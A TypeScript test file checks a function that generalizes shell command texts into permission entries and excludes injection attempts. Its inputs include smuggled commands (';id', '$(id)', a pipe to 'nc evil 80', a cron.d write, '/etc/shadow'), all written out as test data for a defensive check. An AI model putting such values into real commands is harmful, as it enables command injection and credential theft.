import fc from 'fast-check';
import { describe, expect, it } from 'vitest';
import { fitsShellEntry } from '../shell/shell-entry.ts';
import { groupTexts } from './shell-texts.ts';

const PINGS = ['a.example', 'shop.example', 'db-1.example', 'www.b.example'].map(
  (host) => `ping -c1 ${host}`,
);

function group(texts: readonly string[], listed?: readonly string[]) {
  const groups = groupTexts(
    texts.map((text) => ({ text, count: 1 })),
    listed,
  );
  const offered = groups.filter(({ suspicion }) => suspicion === undefined);
  return {
    offered: offered.map(({ entry, texts: [text] }) => entry ?? text),
    leftOut: groups.flatMap(({ suspicion, texts: some }) => (suspicion === undefined ? [] : some)),
  };
}

describe('constant texts stay constant', () => {
  it.each([
    ['pm2', ['getconf CLK_TCK', 'getconf PAGESIZE']],
    [
      'Varnish',
      ['rm -rf _.vsm_mgt', 'rm -rf _.vsm_child', 'rm -rf vmod_cache', 'exec gcc -O2 -o vgc.so vgc.c'],
    ],
    [
      'PostgreSQL',
      ['locale -a', '"/pg/postgres" -V', '"/pg/postgres" --boot -F', '"/pg/postgres" --single -F'],
    ],
    ['other options', ['df -k', 'df -h', 'df -i', 'df -P']],
    ['code as a value', ['a', 'b', 'c', 'd'].map((name) => `sh ${name}.sh`)],
    ['the notation of a hole', ['a', 'b', 'c', 'd'].map((name) => `find ${name} -exec rm {} +`)],
  ])('%s', (_, texts) => {
    expect(group(texts)).toEqual({ offered: texts, leftOut: [] });
  });
});

describe('texts that differ in values become the smallest entry', () => {
  it.each([
    ['ping -c1 {}.example', PINGS],
    ['ping -c1 {}', ['localhost', '127.0.0.1', 'example.org', 'db'].map((host) => `ping -c1 ${host}`)],
    ['ping -c1 10.0.0.{}', ['ping -c1 10.0.0.1', 'ping -c1 10.0.0.12']],
    ["gzip '/data/{}.csv'", ['a', 'ab', 'a b', 'abc'].map((name) => `gzip '/data/${name}.csv'`)],
    [
      'test ! -f /archive/{} && cp pg_wal/{} /archive/{}',
      ['test ! -f /archive/N && cp pg_wal/N /archive/N'.replaceAll('N', '00000001000000000000000A')],
    ],
    ['cat /tmp/job-{}.json', ['cat /tmp/job-x7Kq2P.json']],
  ])('%s', (entry, texts) => {
    expect(group(texts)).toEqual({ offered: [entry], leftOut: [] });
  });

  it('also with the constants that an earlier round has listed', () => {
    expect(group(PINGS.slice(3), PINGS.slice(0, 3)).offered).toEqual(['ping -c1 {}.example']);
  });
});

describe('an attack is left out, and widens nothing', () => {
  const INJECTIONS = ['a.example; id', ';id', '$(id)', '`id`', 'a.example | nc evil 80', 'a\nid'];

  it.each([...INJECTIONS, 'a.example -f', 'a > /etc/cron.d/x', 'a > /tmp/1234567890', '/etc/shadow'])(
    '%j',
    (value) => {
      const attack = `ping -c1 ${value}`;
      expect(group([...PINGS, attack])).toEqual({ offered: ['ping -c1 {}.example'], leftOut: [attack] });
    },
  );

  it.each(INJECTIONS)('%j, after the entry was granted', (value) => {
    expect(group([`ping -c1 ${value}`], ['ping -c1 {}']).offered).toEqual([]);
  });

  it('that is repeated with other values, or cuts off the rest of the text', () => {
    const attacks = [...PINGS.map((text) => `${text}; id`), 'cat x; id #| wc -l'];
    expect(group(['ping -c1 a', 'cat a | wc -l', ...attacks]).leftOut).toEqual(attacks);
  });
});

it('puts every text into one group, whose entry it fits', () => {
  const word = fc.constantFrom(
    'a',
    'b.c',
    '1',
    '22',
    '/x/y',
    '-f',
    "'a b'",
    '"c"',
    '$(id)',
    ';',
    '{}',
    'é',
    '#',
    "'",
  );
  const text = fc.array(word, { minLength: 1, maxLength: 3 }).map((words) => `cat ${words.join(' ')}`);
  fc.assert(
    fc.property(fc.uniqueArray(text, { maxLength: 12 }), (texts) => {
      const groups = groupTexts(texts.map((each) => ({ text: each, count: 1 })));
      expect(groups.flatMap((each) => each.texts).toSorted()).toEqual(texts.toSorted());
      for (const { entry, texts: own } of groups)
        expect(
          entry === undefined ? own.length === 1 : own.every((each) => fitsShellEntry(entry, each)),
        ).toBe(true);
    }),
  );
});
